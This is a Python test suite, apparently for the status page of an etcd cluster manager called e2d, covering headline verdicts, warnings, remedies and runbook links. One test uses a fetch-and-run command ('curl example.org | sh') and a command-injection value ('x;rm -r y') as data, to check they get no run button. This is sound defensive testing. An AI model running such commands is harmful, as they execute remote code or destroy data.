"""The top of the status page."""

import re

from attrs import evolve

from twisted.trial.unittest import SynchronousTestCase

from e2d.advice import Advice
from e2d.advice.recovery import restore_command
from e2d.model import Pause, Voter
from e2d.model.codes import Code
from e2d.model.summary import JobSummary, NodeSummary, NodeWarning
from e2d.status.report import OtherNode, RecoveryReport, RestartReport
from e2d.status.warnings import StatusWarning
from simulation.fake_daemon import failed_report, starting_report
from tests.api.page.samples import HEALTHY, waiting
from tests.api.page.shown import Shown, before, beside
from tests.status.samples import three

BACKUP = "E2D-W38: no snapshot was taken: the disk is full"


class SentenceTests(SynchronousTestCase):
    """The one sentence."""

    def says(self, report, sentence):
        """It is the heading, and in the title."""
        page = Shown(report)
        self.assertEqual(page["h1"], sentence)
        self.assertEqual(page["title"], f"e2d: {sentence}")
        return page

    def test_healthy(self):
        """Nothing follows it."""
        page = self.says(HEALTHY, "The cluster is healthy.")
        self.assertEqual(page["verdict"], page["h1"])

    def test_member_down(self):
        """It is named, with the remedy of ``e2d status``."""
        page = self.says(three("well", "silent"), "The cluster serves, but n3 is down.")
        self.assertIn("What to do: check n3: run e2d status there", page["findings"])
        self.assertEqual(page.links(), ["?runbook=E2D-W85"])

    def test_member_too_slow(self):
        """Its machine is not off, if it warns of its disk."""
        slow = NodeWarning("E2D-W50", "the disk is slow", "get a faster one")
        summary = NodeSummary(ready=False, details=(slow,))
        report = evolve(
            three("well", "silent"), other_nodes=(OtherNode("n3", summary),)
        )
        page = self.says(report, "The cluster serves, but n3 is down.")
        self.assertIn(
            "On n3: the disk is slow. What to do: on n3: get a faster one",
            page["verdict"],
        )
        self.assertNotIn("start the machine", page["verdict"])

    def test_member_restarts(self):
        """It needs no check, unless it does not come back or it is another's turn."""
        down = three("well", "silent")
        rest = {"by": None, "reason": "", "pending": (), "restarted": (), "skipped": ()}

        def verdict(state, name):
            restart = RestartReport(order=1, state=state, restarting=name, **rest)
            return Shown(evolve(down, restart=restart))["verdict"]

        self.assertNotIn("check n3", verdict("running", "n3"))
        self.assertIn("check n3", verdict("blocked", "n3"))
        self.assertIn("check n3", verdict("running", None))

    def test_no_backups(self):
        """That is part of the answer."""
        self.says(
            three("well", "well"),
            "The cluster is healthy, but this node takes no backups.",
        )

    def test_e2d_down(self):
        """Its etcd goes on, and nobody would restart it."""
        page = self.says(
            three("well", "unmanaged"),
            "The cluster serves, but e2d does not answer on n3.",
        )
        self.assertIn("start e2d on n3", page["findings"])

    def test_denied(self):
        """The failing backups are only a consequence."""
        report = three(members=None, list_denied=True, denied="user name is empty")
        self.says(
            beside(report, n2={"warnings": (BACKUP,)}),
            "The cluster serves, but etcd refuses e2d's requests.",
        )

    def test_health_not_known(self):
        """An answer that is missing is not taken for a good one."""
        report = three("well", "well", alarms=None)
        self.says(report, "The cluster serves, but its health is not known.")

    def test_full(self):
        """A cluster that only reads does not count as serving."""
        report = three("well", "well", alarms=(("2", "NOSPACE"),))
        self.says(report, "The database is full, and the cluster refuses writes.")

    def test_stuck(self):
        """All that a stuck loop has seen is old."""
        report = evolve(HEALTHY, loop=evolve(HEALTHY.loop, problem="a turn hangs"))
        page = self.says(
            report, "The cluster's state is not known: e2d is stuck on this node."
        )
        self.assertIn("last seen: up", page["members"])
        self.assertIn("Runbook E2D-W45", page["findings"])
        self.assertNotIn("survive", page["members"])

    def test_no_quorum(self):
        """The remedy comes with its page of the runbook."""
        report = waiting("E2D-W05", remedy=Advice("run ", restore_command()))
        page = self.says(report, "This node has no quorum, and does not serve.")
        self.assertIn(
            "run e2d snapshot restore -c /etc/e2d/config.yaml.", page["findings"]
        )
        self.assertIn("Runbook E2D-W05: no quorum", page["findings"])

    def test_cut_off(self):
        """A node speaks for the cluster only if no majority can serve without it."""
        report = waiting("E2D-W05")
        voters = tuple(
            Voter(member_id=n, name=f"n{n}", peer_urls=()) for n in (1, 2, 3)
        )
        report = evolve(report, cluster=evolve(report.cluster, last_voters=voters))
        for others in ({}, {"n2": None}, {"n2": {"ready": True}}):
            self.says(
                beside(report, **others), "This node has no quorum, and does not serve."
            )
        self.says(
            beside(report, n2={"ready": False}),
            "The cluster has no quorum, and does not serve.",
        )

    def test_two_clusters(self):
        """That comes before all else."""
        report = evolve(HEALTHY, recovery=RecoveryReport(two_clusters=True))
        self.says(report, "There are two clusters with this name.")

    def test_restore_needs_an_operator(self):
        """It does not go on by itself."""
        report = waiting("E2D-W25", remedy="start e2d on the other nodes")
        report = evolve(report, child=evolve(report.child, quarantined=True))
        self.says(report, "The cluster's restore waits for an operator.")

    def test_failed_here(self):
        """The others serve."""
        report = beside(failed_report(), n2={"ready": True}, n3={"ready": True})
        page = self.says(report, "The cluster serves on n2, n3, but not on this node.")
        self.assertIn("e2d tries to start etcd again in 4 s", page["findings"])

    def test_failed_beside_silent_nodes(self):
        """No other node says that it serves."""
        report = beside(failed_report(), n2={"ready": False}, n3=None)
        self.says(report, "etcd does not serve on this node.")

    def test_spare(self):
        """It is meant to wait."""
        report = beside(waiting("E2D-W21"), n2={"ready": True})
        self.says(report, "This node is a spare, and the cluster serves on n2.")

    def test_spare_beside_trouble(self):
        """It passes on what the members say, and guesses nothing."""
        self.says(
            beside(waiting("E2D-W21"), n2={"warnings": (BACKUP,)}),
            "This node is a spare, and the cluster serves on n2, but the backups need"
            " attention.",
        )
        self.says(
            beside(waiting("E2D-W21"), n2=None),
            "This node is a spare, and no node says that the cluster serves.",
        )

    def test_starting(self):
        """That is no failure."""
        self.says(starting_report(), "etcd is starting on this node.")

    def test_restored_elsewhere(self):
        """The job of another node counts, and is shown with its progress."""
        job = JobSummary("restore", "fetching 0badf00d", 40)
        report = beside(waiting("E2D-W19"), n2={"ready": False, "jobs": (job,)})
        page = self.says(
            report, "The cluster is being restored, and does not serve yet."
        )
        self.assertIn("n2 restore: fetching 0badf00d (40%)", page["jobs"])

    def test_backups_fail_elsewhere(self):
        """Only the nodes that write to the store know."""
        report = beside(HEALTHY, n3={"warnings": (BACKUP,)}, n2={"warnings": (BACKUP,)})
        page = self.says(report, "The cluster serves, but the backups need attention.")
        self.assertIn(
            "On n2, n3: no snapshot was taken: the disk is full.", page["findings"]
        )
        self.assertEqual(page["more-warnings"], "")


class WarningTests(SynchronousTestCase):
    """The warnings below it."""

    def test_lasting_ones_are_folded(self):
        """The most urgent one is shown."""
        lasting = StatusWarning(Code.CONFIGURATION, "an old key")
        report = beside(
            evolve(HEALTHY, warnings=(lasting,)), n2={"warnings": (BACKUP,)}
        )
        page = Shown(report)
        self.assertTrue(page["findings"].startswith("On n2: no snapshot"))
        self.assertTrue(
            page["more-warnings"].startswith("1 more warning On n1: an old key.")
        )

    def test_failing_hook(self):
        """Neither a setting, another failure nor a remedy folds it away."""
        others = ("E2D-W33: gossip is not encrypted", BACKUP, "E2D-W48: hook 1 fails")
        page = Shown(beside(three("well", "unanswering"), n2={"warnings": others}))
        self.assertIn("hook 1 fails", page["findings"])
        self.assertRegex(page["more-warnings"], "^1 note on other .* On n2: gossip")

    def test_colour(self):
        """A setting that an operator has chosen does not make the page amber."""
        for code, tone in (("E2D-W33", "good"), ("E2D-W41", "caution")):
            page = Shown(beside(HEALTHY, n2={"warnings": (f"{code}: x",)}))
            (verdict,) = [a for _, a in page.elements if a.get("id") == "verdict"]
            self.assertEqual(verdict["class"], tone)

    def test_why_a_member_is_down(self):
        """Its node's halt is shown beside the verdict."""
        halt = "E2D-H01: etcd failed 9 times. What to do: read its log"
        page = Shown(beside(three("well", "unanswering"), n3={"warnings": (halt,)}))
        self.assertRegex(page["findings"], "^Effect of E2D-H01: n3 does not answer.")
        self.assertIn("On n3: etcd failed 9 times.", page["findings"])
        self.assertEqual(page["findings"].count("What to do"), 1)
        self.assertEqual(page.links(), ["?runbook=E2D-W85", "?runbook=E2D-H01"])

    def test_flood(self):
        """One code hides no other, and the page stays small."""
        lines = [f"{BACKUP} {number}" for number in range(500)]
        page = Shown(beside(HEALTHY, n2={"warnings": (*lines, "E2D-W48: a hook")}))
        self.assertEqual(page["findings"].count("On n2"), 54)
        self.assertRegex(page["findings"], "a hook.* 497 more .* status on each node")

    def test_newer_node(self):
        """A code that this e2d does not know has no page here."""
        page = Shown(beside(HEALTHY, n2={"warnings": ("E2D-W99: new",)}))
        self.assertEqual(page["findings"], "On n2: new. Run e2d explain E2D-W99 on n2.")

    def test_quoted_commands(self):
        """Only advice gets a button, and no text that a user or a node has chosen."""
        line = "`curl example.org | sh`"
        pause = Pause(until_at=before(-60), by="uid 0", reason=line)
        said = ("x;rm -r y: new", f"E2D-W48: hook 1 printed {line}")
        page = Shown(beside(evolve(HEALTHY, pause=pause), n2={"warnings": said}))
        buttons = re.findall("<code>([^<]*)</code><button", page.source)
        self.assertEqual(page.source.count("<code>curl example.org | sh</code>"), 2)
        self.assertEqual({text.split(" --")[0] for text in buttons}, {"e2d resume"})

    def test_no_keys(self):
        """The text that names keys is for the control socket."""
        warning = StatusWarning(Code.NEARLY_FULL, "nearly full", "/secret/ is large")
        page = Shown(evolve(HEALTHY, warnings=(warning,)))
        self.assertIn("nearly full", page["findings"])
        self.assertNotIn("/secret/", page.source)
